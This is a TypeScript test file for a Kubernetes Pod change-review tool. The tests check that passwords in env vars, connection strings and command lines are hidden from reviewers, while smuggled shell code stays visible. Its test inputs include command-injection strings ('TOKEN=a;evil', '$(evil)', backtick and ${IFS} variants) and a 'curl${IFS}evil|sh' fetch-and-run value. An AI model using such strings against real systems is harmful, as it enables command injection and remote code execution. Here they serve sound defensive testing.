import { expect, test } from 'vitest';
import { replayRequest, verifyBody } from '../../../src/change/index.ts';
import { utf8Decode } from '../../../src/codec/index.ts';
import { nativeBackend } from '../../../src/crypto/index.ts';
import type { Json, JsonObject } from '../../../src/types/json.ts';
import { attested } from '../cmd/chain-fixtures.ts';

const podWith = (container: JsonObject, list = 'containers'): JsonObject => ({
  apiVersion: 'v1',
  kind: 'Pod',
  metadata: { name: 'client', namespace: 'shop', uid: 'uid-1' },
  spec: { [list]: [{ name: 'client', ...container }] },
});

const request = (operation: string, oldObject: Json, object: Json, subResource = ''): Json => ({
  uid: 'review',
  kind: { group: '', version: 'v1', kind: 'Pod' },
  resource: { group: '', version: 'v1', resource: 'pods' },
  subResource,
  namespace: 'shop',
  name: 'client',
  operation,
  userInfo: { username: 'alice' },
  object,
  oldObject,
});

const created = (container: JsonObject, appVersion?: number) =>
  attested(request('CREATE', null, podWith(container)), appVersion);

/** The container as voters see it, with `*` for each hidden value. */
function shown(container: JsonObject): JsonObject {
  const text = utf8Decode(created(container).body).replaceAll(/hmac-sha256:[0-9a-f]{64}/g, '*');
  const { name: _name, ...rest } = JSON.parse(text).change.new.spec.containers[0];
  return rest;
}

test.each([
  ...['PGPASSWORD', 'MYSQL_PWD', 'REDISCLI_AUTH', 'GITHUB_TOKEN', 'client_secret', 'API_KEY', 'DB_PASS'].map((name) => [
    name,
    'hunter2',
    '*',
  ]),
  ['PASSPHRASE', 'correct horse; $(battery)', '*'],
  ['DATABASE_URL', 'postgres://app:hun;t$r@2@db/shop', 'postgres://app:*@db/shop'],
  ['DSN', 'host=db password=hunter$2 user=app', 'host=db password=* user=app'],
])('the variable %s hides the password in %s', (name, value, hidden) => {
  expect(shown({ env: [{ name, value }] })).toEqual({ env: [{ name, value: hidden }] });
});

test.each([
  ['psql|postgres://app:hunter2@db', 'psql|postgres://app:*@db'],
  ['mysql|--password=hun;ter&2', 'mysql|--password=*'],
  ['mongosh|--quiet|--password|hunter2|shop', 'mongosh|--quiet|--password|*|shop'],
  ['sh|-c|PGPASSWORD="hunter$2" psql --token hunter2', 'sh|-c|PGPASSWORD="*" psql --token *'],
  ['kubectl|run|--env=PGPASSWORD=hunter2', 'kubectl|run|--env=PGPASSWORD=*'],
])('the command line %s hides only its password', (line, hidden) => {
  const [first = '', ...args] = line.split('|');
  const [command, ...rest] = hidden.split('|');
  expect(shown({ command: [first], args })).toEqual({ command: [command], args: rest });
});

test.each([
  'TOKEN=a;evil',
  'TOKEN=a|evil',
  'TOKEN=a$(evil)',
  'TOKEN=a`evil`',
  'TOKEN=a>/evil',
  '--password=a;evil',
  "echo 'TOKEN='; evil; echo ''",
  'echo "TOKEN=a${IFS}evil"',
  'true x://a:b;evil;@c',
  'token=evil("x")',
])('the script %s cannot hide its code as a password', (script) => {
  expect(JSON.stringify(shown({ command: ['sh', '-c', script] }))).toContain('evil');
});

test.each(['$X_TOKEN', '$(X_TOKEN)', 'eval "${X_TOKEN}"'])(
  'a variable with code stays visible if %s uses it',
  (script) => {
    const container = { command: ['sh', '-c', script], env: [{ name: 'X_TOKEN', value: 'curl${IFS}evil|sh' }] };
    expect(shown(container)).toEqual(container);
  },
);

test.each<JsonObject>([
  { env: [{ name: 'PGPASSWORD', valueFrom: { secretKeyRef: { name: 'db', key: 'password' } } }] },
  { env: [{ name: 'PGPASSWORD', value: '' }] },
  { env: [{ name: 'POSTGRES_PASSWORD_FILE', value: 'password.txt' }] },
  { env: [{ name: 'ALLOW_EMPTY_PASSWORD', value: 'yes' }] },
  { env: [{ name: 'GOOGLE_APPLICATION_CREDENTIALS', value: '/var/run/key.json' }] },
  { env: [{ name: 'PROXY_BYPASS', value: 'db' }] },
  { env: [{ name: 'URL', value: 'postgres://app:$(PGPASSWORD)@db:5432/shop' }] },
  { args: ['psql', '--password', '--host=db', 'https://db:8443/@me'] },
  { command: ['sh', '-c', 'mysql --password=$MYSQL_PWD'] },
])('%j has nothing to hide', (container) => {
  expect(shown(container)).toEqual(container);
});

const withPassword = (value: string): JsonObject => ({ env: [{ name: 'PGPASSWORD', value }] });

test('no request for a Pod shows its password: neither a debug container, nor an update, nor the deletion', () => {
  const pod = podWith({ ...withPassword('hunter2'), livenessProbe: { exec: { command: ['ping', '--pass=hunter2'] } } });
  const debugged = podWith(withPassword('hunter2'), 'ephemeralContainers');
  for (const one of [
    request('CREATE', null, podWith(withPassword('hunter2'), 'initContainers')),
    request('UPDATE', pod, debugged, 'ephemeralcontainers'),
    request('UPDATE', pod, pod),
    request('DELETE', pod, null),
  ]) {
    const { body, change } = attested(one);
    expect(utf8Decode(body) + JSON.stringify(change)).not.toContain('hunter2');
    expect(() => verifyBody(body, change, nativeBackend.sha256)).not.toThrow();
  }
});

test('P1 an approval binds the exact password, and the hidden text cannot stand in for it', () => {
  const { body, change } = created(withPassword('hunter2'));
  const [mark = ''] = /hmac-sha256:[0-9a-f]{64}/.exec(utf8Decode(body)) ?? [];
  expect(created(withPassword('hunter2')).change.digest).toEqual(change.digest);
  for (const other of ['hunter3', mark])
    expect(created(withPassword(other)).change.digest.result).not.toBe(change.digest.result);
});

test('nobody can apply a Pod from a body that hides a part of an argument', () => {
  const { body, change } = created({ args: ['postgres://app:hunter2@db'] });
  expect(replayRequest(verifyBody(body, change, nativeBackend.sha256), undefined)).toBeUndefined();
});

test('P9 rules 11 hide nothing', () => {
  expect(utf8Decode(created(withPassword('hunter2'), 11).body)).toContain('hunter2');
});

test('a script of a megabyte that is full of passwords gives a body of about the same size', () => {
  expect(created({ args: ['pw=a '.repeat(200_000)] }).body.length).toBeLessThan(1_100_000);
});
